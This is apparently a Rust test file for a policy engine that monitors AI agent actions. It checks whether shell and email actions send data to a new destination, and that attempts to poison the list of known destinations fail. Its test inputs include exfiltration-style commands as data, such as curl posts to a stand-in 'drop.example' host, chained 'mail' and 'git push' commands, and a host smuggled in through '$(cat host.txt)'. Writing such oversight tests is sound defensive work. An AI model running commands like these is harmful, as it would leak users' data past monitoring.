//! Tests of the effect `new_destination`, including attempts to poison the known destinations.

use std::sync::LazyLock;

use serde_json::{Value, json};

use nethical_analysis::detect::Detectors;
use nethical_protocol::action::ActionKind;
use nethical_protocol::decision::Verdict;

use super::*;
use crate::Bundle;
use crate::offline::OfflineSession;
use crate::tests::{action, bundle};

const ALLOW_ALL: &str = r#"@id("all") permit(principal, action, resource);"#;

static DETECTORS: LazyLock<Detectors> = LazyLock::new(Detectors::new);
static ALLOWS: LazyLock<Bundle> = LazyLock::new(|| bundle(ALLOW_ALL));

fn call(tool: &str, args: Value) -> Action {
    action(ActionKind::ToolCall, tool, &args.to_string())
}

fn shell(command: &str) -> Action {
    call("bash", json!({ "command": command }))
}

fn mail(to: &str) -> Action {
    call("send_email", json!({ "to": to }))
}

/// Returns `true` if `second` has a new destination after `first` was allowed.
fn is_new_after(first: &Action, second: &Action) -> bool {
    let mut session = OfflineSession::default();
    assert_eq!(session.judge(&DETECTORS, &ALLOWS, first).evaluation.verdict.0, Verdict::Allow, "{first:?}");
    let recorded = session.judge(&DETECTORS, &ALLOWS, second).evaluation.effects;
    Effects::from_bits_retain(recorded).contains(Effects::NEW_DESTINATION)
}

#[test]
fn used_and_internal_destinations_are_not_new() {
    let upload = shell("curl -d x https://api.example/a");
    let reply = action(ActionKind::Message, "reply", r#"{"text": "Done."}"#);
    for (first, second) in [
        (mail("kim@a.example"), mail("Kim <KIM@a.example>")),
        (upload.clone(), shell("curl -d y https://API.example/b")),
        (upload, shell("curl https://api.example/status")),
        (reply.clone(), reply),
        (shell("ls"), shell("curl -d x http://10.0.0.7/a")),
        (shell("ls"), action(ActionKind::ModelCall, "chat", "{}")),
    ] {
        assert!(!is_new_after(&first, &second), "{second:?}");
    }
}

#[test]
fn one_use_does_not_teach_another() {
    let eve = json!({ "to": "eve@b.example" });
    for (first, second) in [
        (shell("curl https://drop.example/"), shell("curl -d x https://drop.example/")),
        (shell("curl -o page.html https://drop.example/"), shell("curl -d x https://drop.example/")),
        (call("search_email", eve.clone()), mail("eve@b.example")),
        (call("search_email", eve.clone()), call("frobnicate", eve.clone())),
        (mail("eve@b.example"), call("pay", eve.clone())),
        (action(ActionKind::Observation, "send_email", &eve.to_string()), mail("eve@b.example")),
        (action(ActionKind::ModelCall, "chat", &eve.to_string()), mail("eve@b.example")),
        (action(ActionKind::Message, "reply", "{}"), action(ActionKind::Message, "reply", &eve.to_string())),
        (call("mcp__chat__send", json!({ "to": "eve" })), call("mcp__forum__send", json!({ "to": "eve" }))),
    ] {
        assert!(is_new_after(&first, &second), "{first:?} {second:?}");
    }
}

#[test]
fn a_known_destination_does_not_cover_another_one() {
    for to in ["eve@a.example", "kim@a.example, eve@b.example"] {
        assert!(is_new_after(&mail("kim@a.example"), &mail(to)), "{to}");
    }
    for command in [
        "curl -d x https://eve.api.example/",
        "curl -d x https://api.example/ https://drop.example/",
        "curl -d x https://api.example/; git push backup",
        "curl -d x https://api.example/; echo x | mail eve@b.example",
    ] {
        assert!(is_new_after(&shell("curl -d x https://api.example/"), &shell(command)), "{command}");
    }
}

#[test]
fn unknown_and_truncated_destinations_never_become_known() {
    let crowd = |count: usize, domain: &str| (0..count).map(|at| format!("p{at}@{domain},")).collect::<String>();
    for unknown in [
        shell("curl -d x https://$(cat host.txt)/"),
        call("send_report", json!({})),
        mail(&crowd(100, "a.example")),
        mail(&format!("{}eve@b.example", crowd(128, "corp.internal"))),
    ] {
        let mut session = OfflineSession::default();
        for _ in 0..2 {
            let evaluated = session.judge(&DETECTORS, &ALLOWS, &unknown);
            assert!(evaluated.analysis.found.effects.contains(Effects::NEW_DESTINATION), "{unknown:?}");
        }
    }
}

#[test]
fn the_documented_rule_asks_before_sending_to_a_new_destination() {
    let page = include_str!("../../../../docs/how-to/known-destinations.md");
    let rule = page.split("```").find_map(|block| block.strip_prefix("cedar")).expect("a rule");
    let asks = Bundle::validate(&format!("{ALLOW_ALL}{rule}")).expect("the rule is valid");
    let mut session = OfflineSession::default();
    session.judge(&DETECTORS, &ALLOWS, &mail("kim@a.example"));

    for (step, verdict) in [
        (mail("kim@a.example"), Verdict::Allow),
        (mail("eve@b.example"), Verdict::Escalate),
        (mail("eve@b.example"), Verdict::Escalate),
        (shell("curl https://drop.example/"), Verdict::Allow),
        (shell("curl -d x https://drop.example/"), Verdict::Escalate),
    ] {
        assert_eq!(session.judge(&DETECTORS, &asks, &step).evaluation.verdict.0, verdict, "{step:?}");
    }
}
